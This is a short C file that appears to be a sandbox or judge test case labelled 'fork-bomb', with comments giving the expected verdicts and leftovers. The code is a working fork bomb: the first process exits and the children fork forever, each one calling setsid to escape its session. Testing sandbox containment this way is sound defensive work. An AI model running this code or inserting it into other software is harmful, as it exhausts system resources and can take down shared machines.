// attack: forks for ever, each child in a session of its own; the first process leaves at once
// row: fork-bomb
// evidence: at the limit
// allowed: AC TLE RTE
// prints: anything
// remains: no process, no file
#include <unistd.h>

int main(void) {
    if (fork() > 0) return 0;
    for (;;) {
        if (fork() == 0) setsid();
    }
}
